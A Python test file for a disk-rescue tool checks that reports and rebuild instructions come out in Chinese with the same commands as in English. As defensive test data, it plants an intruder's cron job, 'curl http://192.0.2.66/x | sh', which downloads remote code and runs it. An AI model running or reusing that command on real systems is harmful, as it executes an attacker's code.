"""In a Chinese terminal, a rescue has Chinese reports and instructions, with the same commands and the same JSON."""

from __future__ import annotations

import re
from importlib.resources import files

from redkeep.messages.columns import width
from tests.rescue import olddisk

ENGLISH, CHINESE = {"REDKEEP_LANG": "en"}, {"REDKEEP_LANG": "zh"}
#: An intruder's command with words that Redkeep has a translation for.
CRON_JOB = "curl http://192.0.2.66/x | sh; a file of mine; the disk is full"


def _commands(instructions):
    return [line for line in instructions.splitlines() if line.startswith("    ")]


def test_the_templates_differ_only_in_their_sentences():
    def structure(name):
        text = files("redkeep.rescue.rebuild").joinpath(name).read_text("utf-8")
        return re.findall(r"^%%.*|^    .*|^## \d+", text, re.M), set(re.findall(r"\{\{\w+\}\}|`[^`]+`", text))

    assert structure("REBUILD.zh.md") == structure("REBUILD.md")


def test_a_folder_is_rescued_in_chinese(run):
    disk = olddisk.infected(olddisk.clean(run.folder / "old"))
    olddisk.put(disk, "/etc/cron.d/job", f"* * * * * root {CRON_JOB}\n")
    report = run("rescue", "inspect", "old", "--html", "report.html", env=CHINESE)
    assert "入侵迹象" in report.stdout, report.transcript
    assert "严重：Kinsing 的文件" in report.stdout, "the isolated process made this sentence"
    assert CRON_JOB in report.text
    assert max(map(width, report.stdout.splitlines())) <= 80
    assert "严重：Kinsing 的文件" in (run.folder / "report.html").read_text()

    out = run.folder / "rebuild"
    english_plan = run("rescue", "plan", "old", "--json", env=ENGLISH).ok().json
    english_files = {name: (out / name).read_text() for name in (*english_plan["files"], "plan.json")}
    english = english_files.pop("REBUILD.md")
    plan = run("rescue", "plan", "old", "--json", env=CHINESE).ok().json
    assert plan == english_plan | {"written": ["REBUILD.md"]}
    assert {name: (out / name).read_text() for name in english_files} == english_files
    assert (out / "REBUILD.en.md").read_text() == english

    chinese = (out / "REBUILD.md").read_text()
    assert "## 4. Redis（在本机执行）" in chinese
    assert _commands(chinese) == _commands(english) != []
    assert CRON_JOB.replace("|", "\\|") in chinese
    sentences = re.sub(r"^    .*|`[^`\n]*`|curl .*", "", chinese, flags=re.M)
    assert not re.findall(r"\b[a-z]{2,} [a-z]{2,} [a-z]{2,} [a-z]{2,}\b", sentences)
